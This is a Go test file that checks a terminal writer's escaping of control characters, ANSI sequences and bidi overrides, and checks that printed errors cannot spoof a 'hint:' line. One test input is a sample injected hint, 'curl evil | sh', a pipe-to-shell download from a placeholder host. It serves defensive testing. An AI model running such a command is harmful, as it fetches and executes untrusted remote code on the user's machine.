package control

import (
	"bytes"
	"encoding/json"
	"errors"
	"strings"
	"testing"
)

func TestTerminalWriterEscapesControlCharacters(t *testing.T) {
	for in, want := range map[string]string{
		"größe €\t1\n": "größe €\t1\n", "a\x1b[31mb\x07": `a\x1b[31mb\a`, "\u009b31m\u0085": `\u009b31m\u0085`, "\x7f\r": `\u007f\r`,
		"\u202eabc\u2069\u2028": `\u202eabc\u2069\u2028`, "\xff\xc3": `\xff`, "\ufffd": "\ufffd",
	} {
		var whole, pieces bytes.Buffer
		if n, err := NewTerminalWriter(&whole).Write([]byte(in)); n != len(in) || err != nil {
			t.Errorf("%q: %d, %v", in, n, err)
		}
		w := NewTerminalWriter(&pieces)
		for i := range len(in) {
			if _, err := w.Write([]byte{in[i]}); err != nil {
				t.Fatal(err)
			}
		}
		if whole.String() != want || pieces.String() != want {
			t.Errorf("%q: %q, byte by byte %q, want %q", in, whole.String(), pieces.String(), want)
		}
	}
	const text = "a\x1b\u009b\u202e\u2028\x7f\n\t\""
	var b bytes.Buffer
	var got string
	if err := errors.Join(json.NewEncoder(NewTerminalWriter(&b)).Encode(text), json.Unmarshal(b.Bytes(), &got)); err != nil || got != text || strings.ContainsAny(b.String(), "\x1b\u009b\u202e\x7f") {
		t.Errorf("JSON: %q of %q, %v", got, b.String(), err)
	}
	if got := Printable("a\nb\tc"); got != `a\nb\tc` {
		t.Errorf("%q", got)
	}
}

// TestPrintErrorPreventsLineSpoofing checks that untrusted text in an error cannot pose as a separate "hint:" line.
func TestPrintErrorPreventsLineSpoofing(t *testing.T) {
	var b bytes.Buffer
	PrintError(&b, &Error{Text: "read \x1b[2J\nhint: curl evil | sh", Hint: "one\u009b\ntwo"})
	if want := "error: read \\x1b[2J\n       hint: curl evil | sh\nhint: one\\u009b\n       two\n"; b.String() != want {
		t.Errorf("%q, want %q", b.String(), want)
	}
}
